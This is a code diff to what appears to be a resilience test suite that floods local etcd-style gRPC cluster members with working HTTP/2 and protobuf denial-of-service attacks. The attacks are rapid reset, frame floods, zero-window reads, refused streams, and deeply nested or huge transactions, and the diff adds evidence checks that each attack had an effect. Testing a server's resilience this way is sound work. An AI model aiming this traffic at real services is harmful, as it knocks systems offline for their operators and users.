@@ -1,4 +1,6 @@
 // Attacks on the etcd API. They need members with `--etcd`.
+import { type ClientHttp2Session, connect } from 'node:http2';
+import type { Socket } from 'node:net';
 import type { Attack, Target } from '../attack.ts';
 import {
   callFrames,
@@ -25,13 +27,29 @@ const largeRange = grpcMessage(protobuf({ 1: 'stored/', 2: 'stored0' }));
 /** The input of one connection. Once it ends, the connection stays open. */
 type Traffic = () => Iterable<Buffer>;
 
-/** Keeps one connection to each member open for each kind of traffic, and discards what the member sends. */
+const frameHeaderBytes = 9;
+const frameNames = new Map<unknown, string>(Object.entries(frameTypes).map(([name, type]) => [type, name]));
+
+/** Counts the frames that the member sends by type, such as `ping frames`, and discards them. */
+function countFrames(target: Target, socket: Socket): void {
+  let rest: Buffer = Buffer.alloc(0);
+  socket.on('data', (chunk: Buffer) => {
+    rest = Buffer.concat([rest, chunk]);
+    while (rest.length >= frameHeaderBytes && rest.length >= frameHeaderBytes + rest.readUIntBE(0, 3)) {
+      target.count(`${frameNames.get(rest[3]) ?? 'other'} frames`);
+      rest = rest.subarray(frameHeaderBytes + rest.readUIntBE(0, 3));
+    }
+  });
+}
+
+/** Keeps one connection to each member open for each kind of traffic. */
 async function send(target: Target, kinds: readonly Traffic[], windowBytes?: number): Promise<void> {
   const keepOpen = async (port: number, traffic: Traffic): Promise<void> => {
     while (!target.signal.aborted) {
       const socket = await dial(target, port);
       if (socket !== null) {
-        socket.resume().write(preface(windowBytes));
+        countFrames(target, socket);
+        socket.write(preface(windowBytes));
         for (const chunk of traffic()) {
           if (!(await write(socket, chunk))) break;
           target.count('chunks');
@@ -66,6 +84,7 @@ const reset = (stream: number): Buffer => frame(frameTypes.reset, frameFlags.non
 export const grpcRapidReset: Attack = {
   name: 'grpc-rapid-reset',
   summary: 'starts large etcd reads and cancels them as fast as possible',
+  evidence: [{ counter: 'conclave_read_duration_seconds_count', risesBy: 10 }],
   run: async (target) => {
     const atOnce = calls(256, (stream) => Buffer.concat([callFrames(stream, rangeHeaders, largeRange), reset(stream)]));
     // The member has started each of these reads when it is canceled.
@@ -80,6 +99,7 @@ export const grpcRapidReset: Attack = {
 export const grpcFrameFloods: Attack = {
   name: 'grpc-frame-floods',
   summary: 'floods each member with the pings, settings, priorities, empty data and continuations of HTTP/2',
+  evidence: [{ received: 'ping frames', times: 100 }],
   run: async (target) => {
     const { none } = frameFlags;
     await send(target, [
@@ -96,6 +116,10 @@ export const grpcFrameFloods: Attack = {
 export const grpcZeroWindow: Attack = {
   name: 'grpc-zero-window',
   summary: 'sends 1,000 etcd reads of 1 MB on 4 connections to each member, and opens no window for the responses',
+  evidence: [
+    { counter: 'conclave_read_duration_seconds_count', risesBy: 10 },
+    { gauge: 'conclave_pool_used_ratio{pool="output"}', reaches: 0.1 },
+  ],
   run: async (target) => {
     const reads = calls(1_000, (stream) => callFrames(stream, rangeHeaders, largeRange), 1);
     await send(target, [reads, reads, reads, reads], 0);
@@ -105,6 +129,7 @@ export const grpcZeroWindow: Attack = {
 export const grpcRefusedStreams: Attack = {
   name: 'grpc-refused-streams',
   summary: 'sends 1 MB on each of many streams that the member refuses',
+  evidence: [{ received: 'headers frames', times: 20 }],
   run: async (target) => {
     const body = Buffer.alloc(1_000_000);
     const refused = [headerBlock('/', { ':method': 'HEAD' }), headerBlock('/')];
@@ -115,18 +140,42 @@ export const grpcRefusedStreams: Attack = {
   },
 };
 
+/** Enough that the member always has the next one to decode. */
+const bombsInFlight = 4;
+
+/** Counts the calls that fail with `reason`. That is in a compressed header, so this attack needs a real client. */
+async function sendBombs(target: Target, port: number, txn: Buffer, reason: string): Promise<void> {
+  const body = grpcMessage(txn);
+  const request = { ':method': 'POST', ':path': '/etcdserverpb.KV/Txn', 'content-type': 'application/grpc' };
+  const callRepeatedly = async (session: ClientHttp2Session): Promise<void> => {
+    while (!session.destroyed && !session.closed) {
+      const stream = session.request(request).on('error', () => {});
+      stream.on('response', ({ 'grpc-message': message = '' }) => {
+        target.count(message.includes(reason) ? reason : `calls refused: ${String(message)}`);
+      });
+      await new Promise((resolve) => stream.resume().end(body).once('close', resolve));
+    }
+  };
+  while (!target.signal.aborted) {
+    const socket = await dial(target, port);
+    if (socket !== null) {
+      const session = connect(`http://127.0.0.1:${port}`, { createConnection: () => socket }).on('error', () => {});
+      await Promise.all(Array.from({ length: bombsInFlight }, async () => callRepeatedly(session)));
+    }
+    await pause(target, retryMs);
+  }
+}
+
 export const grpcProtobufBombs: Attack = {
   name: 'grpc-protobuf-bombs',
   summary: 'sends etcd transactions with a million empty operations, or with 5,000 levels',
+  evidence: [{ received: 'too many fields' }, { received: 'max depth exceeded' }],
   run: async (target) => {
-    const headers = headerBlock('/etcdserverpb.KV/Txn');
-    // Each call ends at once, and is then reset to make room for the next.
-    const bombs = [wideTransaction(), deepTransaction(5_000)].map((txn) => grpcMessage(txn));
-    const kinds = bombs.map((bomb) =>
-      calls(1, (stream) =>
-        Buffer.concat([callFrames(stream, headers, bomb), ...(stream > 2 ? [reset(stream - 2)] : [])]),
-      ),
+    await Promise.all(
+      target.members.flatMap(({ clientPort }) => [
+        sendBombs(target, clientPort, wideTransaction(), 'too many fields'),
+        sendBombs(target, clientPort, deepTransaction(5_000), 'max depth exceeded'),
+      ]),
     );
-    await send(target, kinds);
   },
 };
